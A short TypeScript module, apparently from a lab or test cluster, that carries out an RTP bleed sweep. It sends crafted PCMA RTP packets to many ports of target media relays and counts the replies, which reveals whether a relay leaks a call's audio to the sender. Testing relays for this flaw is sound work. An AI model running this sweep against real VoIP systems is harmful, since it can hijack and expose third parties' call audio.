/** The RTP bleed attack: a relay that learns endpoints from packets sends a call's audio to the attacker. */
import { createSocket } from 'node:dgram';
import { once } from 'node:events';
import { setTimeout as sleep } from 'node:timers/promises';
import { toneFrame } from '#cluster/base/tone.js';

export const SWEEP_SSRC = 0x0badf00d;
const SWEEP_HZ = 2900;
const ROUND_MS = 20;
/** A stolen stream delivers a packet every 20 ms. */
const LISTEN_MS = 300;

/**
 * Sends a PCMA packet to each port of each target, `rounds` times.
 * @returns The number of packets received.
 */
export async function sweep(
  source: string,
  targets: readonly string[],
  ports: readonly number[],
  rounds: number,
): Promise<number> {
  const socket = createSocket('udp4');
  let received = 0;
  socket.on('message', () => {
    received += 1;
  });
  socket.bind(0, source);
  await once(socket, 'listening');
  const packet = Buffer.concat([Buffer.from([0x80, 8]), Buffer.alloc(10), toneFrame(SWEEP_HZ, 'PCMA')]);
  packet.writeUInt32BE(SWEEP_SSRC, 8);
  for (let round = 1; round <= rounds; round += 1) {
    packet.writeUInt16BE(round, 2);
    packet.writeUInt32BE(round * 160, 4);
    for (const target of targets)
      for (const port of ports)
        await new Promise<void>((resolve, reject) => {
          socket.send(packet, port, target, (error) => {
            if (error === null) resolve();
            else reject(error);
          });
        });
    await sleep(ROUND_MS);
  }
  await sleep(LISTEN_MS);
  socket.close();
  return received;
}
